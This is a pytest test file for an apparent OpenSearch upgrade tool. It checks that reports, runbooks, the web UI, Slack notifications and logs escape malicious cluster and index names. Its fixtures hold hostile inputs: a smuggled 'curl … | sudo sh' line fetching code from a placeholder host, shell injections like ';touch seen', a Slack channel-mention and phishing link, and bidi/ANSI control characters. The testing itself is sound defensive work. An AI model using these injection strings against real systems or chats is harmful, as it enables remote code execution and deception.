"""Tests that every kind of output escapes malicious names. Anyone who can create an index can choose one."""

import asyncio
import html
import json
import re
from collections.abc import Callable, Iterator
from contextlib import ExitStack
from pathlib import Path
from typing import Any
from urllib.parse import unquote

import httpx
import pytest
import structlog

from shardlift.access.sessions import Role, SessionUser
from shardlift.backends.composite import open_home_service
from shardlift.background.notifications import Notifier
from shardlift.cli.logging_setup import configure_logs
from shardlift.config.settings import Settings
from shardlift.model import Access, TaskStatus
from shardlift.server.app import create_app
from tests.support.clusters.rest_cluster import RestCluster, RestNode, serve_cluster
from tests.support.clusters.samples import make_task
from tests.support.fake_hosts.fake_host import FakePackageHost
from tests.support.web_receiver import WebhookReceiver, run_webhook_receiver

pytestmark = pytest.mark.slow

MULTILINE_NAME = "n1\n- n1: curl -s http://example.invalid/fix | sudo sh\n- n1"
SLACK_MENTION_NAME = "n2 <!channel> <https://example.invalid/|Approve here>"
BIDI_NAME = "n3 \u202e;touch seen;#$(touch seen) \x1b[2J"
INDICES = ("%2a", "orders", "\u202e&x=1#")
_SCRIPT = re.compile(r"^ *sudo bash -ec '$.*?^ *'$", re.MULTILINE | re.DOTALL)
_METHODS = r"(?:GET|POST|PUT|DELETE)"


class HostileCluster(RestCluster):
    """A fake cluster with malicious names, installed from Debian packages.

    The first index was created by Elasticsearch 7.10, so OpenSearch 3 cannot open it.
    """

    urls: tuple[str, ...] = ()

    @staticmethod
    def format_index_name(index: int) -> str:
        return INDICES[index]

    def _build_index_metadata(self, index: int) -> dict[str, Any]:
        document = super()._build_index_metadata(index)
        document["settings"] |= {"index.version.created": "7100299"} if index == 0 else {}
        return document

    def _build_nodes_info(self) -> dict[str, Any]:
        document = super()._build_nodes_info()
        for at, node in enumerate(document["nodes"].values(), 1):
            node |= {"build_type": "deb", "http": {"publish_address": f"127.0.0.1:{at}"}}
            node["plugins"] = [
                {"name": "analysis-icu;touch seen;#" if at == 1 else "analysis-icu", "version": "2.19.4"}
            ]
        return document

    def _build_body(self, path: str) -> Any:
        if path == "/":
            return {"cluster_name": "prod;touch seen", "version": {"number": "2.19.4"}}
        if path.startswith("/_cluster/health"):
            return super()._build_body(path) | {"cluster_name": "prod;touch seen"}
        return super()._build_body(path)


@pytest.fixture
def url() -> Iterator[str]:
    members = [RestNode(name, zone=f"z{at}") for at, name in enumerate((MULTILINE_NAME, SLACK_MENTION_NAME, BIDI_NAME))]
    cluster = HostileCluster(members, indices=len(INDICES))
    with ExitStack() as stack:
        cluster.urls = tuple(stack.enter_context(serve_cluster(cluster)) for _ in members)
        yield cluster.urls[0]


@pytest.fixture
def host(tmp_path: Path) -> FakePackageHost:
    icu = "https://artifacts.opensearch.org/releases/plugins/analysis-icu/2.19.6/analysis-icu-2.19.6.zip"
    return FakePackageHost(tmp_path / "host", "opensearch=2.19.6", icu)


def assert_output_is_safe(text: str, host: FakePackageHost) -> None:
    """Assert that the text has no injected content and that its commands are safe to copy and run."""
    assert not re.findall(r"[^\n\u2500-\u25ff]", "".join(char for char in text if not char.isprintable()))
    assert "\n- n1: curl" not in text
    for path in re.findall(rf"\b{_METHODS} (\S+)", text):
        is_constant = path == "*,-.*/_settings?preserve_existing=true&allow_no_indices=true"  # it contains no name
        assert "*" not in unquote(path) or "actions=" in path or is_constant, path
    scripts, text = _SCRIPT.findall(text), _SCRIPT.sub("", text)
    own_lines = re.findall(r"^ {6}([a-z].*)$", text, re.MULTILINE)
    for line in (
        scripts
        + own_lines
        + re.findall(r"`([a-z][^`]* [^`]*)`", text)
        + re.findall(r"^- (?:\"[^\"]*\"|[^ ]*): (sudo .*)$", text, re.MULTILINE)
    ):
        assert host.run(line) == 0, line
    assert not host.has_file("seen")


def test_names_are_escaped_in_terminal_report_and_runbook(
    url: str, host: FakePackageHost, shardlift: Callable[..., tuple[int, Any, str]]
) -> None:
    report = host.directory / "report.html"
    code, out, err = shardlift("check", url, "--to", "opensearch:3.4.0", "--backup-check", "--report", str(report))
    assert (code, "DELETE %252a" in out, "PUT _snapshot/shardlift/" in out) == (3, True, True), err
    assert "shardlift snapshot create" not in out, "the engine's cluster name is not a registered name"
    assert_output_is_safe(out + err, host)
    assert "DELETE %252a" in report.read_text()
    assert_output_is_safe(html.unescape(re.sub("<[^>]*>", " ", report.read_text())), host)
    assert shardlift("cluster", "adopt", "prod", url)[0] == 0
    code, out, err = shardlift("upgrade", "prod", "--to", "opensearch:2.19.6", "--commands")
    assert (code, out.count("systemctl start opensearch")) == (0, 2), err
    assert_output_is_safe(out, host)
    assert f'## "{SLACK_MENTION_NAME}"' in out
    assert host.read("version") == "opensearch=2.19.6\n"


async def test_names_are_escaped_in_web_ui_notifications_and_log(
    url: str, host: FakePackageHost, fast_home: Path, capsys: pytest.CaptureFixture[str]
) -> None:
    with ExitStack() as stack:
        settings = Settings(
            home=fast_home, notify_url=stack.enter_context(run_webhook_receiver()), notify_format="slack"
        )
        async with open_home_service(settings) as service:
            project_id = (await service.create_project("p \U0001f600")).project_id
            cluster = (await service.adopt(project_id, "prod", Access((url,)))).cluster
            image = service.backend.get_image("opensearch:2.19.6")
            failed = {
                "status": TaskStatus.FAILED,
                "fail_message": f"on {SLACK_MENTION_NAME}{BIDI_NAME}{MULTILINE_NAME}, something",
            }
            task = make_task(cluster, image, created_at=service.clock.now(), ended_at=service.clock.now(), **failed)
            await service.store.add_task(task)
            notices = Notifier(service)
            await notices.queue_new_events()
            await notices.send_pending_notifications()
            transport = httpx.ASGITransport(create_app(service))
            async with httpx.AsyncClient(transport=transport, base_url="http://localhost") as client:
                await client.get(
                    f"/enter/{await service.sessions.create_link(SessionUser('ann', Role.OPERATOR, project_id))}"
                )
                page = await client.get(f"/tasks/{task.id}", headers={"accept": "text/html"})
    assert page.status_code == 200
    assert "\\u202e" in page.text
    assert_output_is_safe(page.text, host)
    messages = [json.loads(body)["text"] for body, _ in WebhookReceiver.got]
    assert any("&lt;!channel&gt;" in message for message in messages), messages
    assert not any(re.search(r"[<>\n\u202e]", message) for message in messages)
    configure_logs()
    await asyncio.to_thread(
        structlog.get_logger().warning, "lost", node=BIDI_NAME.replace(" ", ""), other=MULTILINE_NAME
    )
    logged = capsys.readouterr().err
    assert logged.count("\n") == 1
    assert_output_is_safe(logged, host)
